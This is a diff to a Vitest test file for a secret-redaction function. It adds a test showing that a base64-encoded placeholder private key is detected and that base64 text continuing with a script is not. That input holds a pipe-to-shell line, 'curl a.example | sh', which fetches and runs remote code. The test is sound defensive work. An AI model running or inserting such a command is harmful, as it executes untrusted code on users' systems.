@@ -1,5 +1,5 @@
 import { describe, expect, it } from "vitest";
-import { findShapes } from "../../../src/diff/redaction/find-shapes.ts";
+import { findCertainShapes, findShapes } from "../../../src/diff/redaction/find-shapes.ts";
 
 const find = (text: string, context: "setting" | "text" = "text", known: readonly string[] = []) =>
   findShapes(text, { context, isPublic: (token) => known.includes(token) }).map(({ start, end }) =>
@@ -120,4 +120,10 @@ describe("findShapes()", () => {
   ])("runs in linear time (%#)", (text) => {
     expect(find(text).length).toBeLessThan(text.length);
   });
+});
+
+it("findCertainShapes() finds a key in base64, but no script that begins like one", () => {
+  const key = `-----BEGIN PRIVATE KEY-----\n${"hunter00".repeat(8)}\n-----END PRIVATE KEY-----\n`;
+  expect(findCertainShapes(btoa(key))).toMatchObject([{ start: 0, end: btoa(key).length }]);
+  expect(findCertainShapes(btoa(`${key}curl a.example | sh`))).toEqual([]);
 });
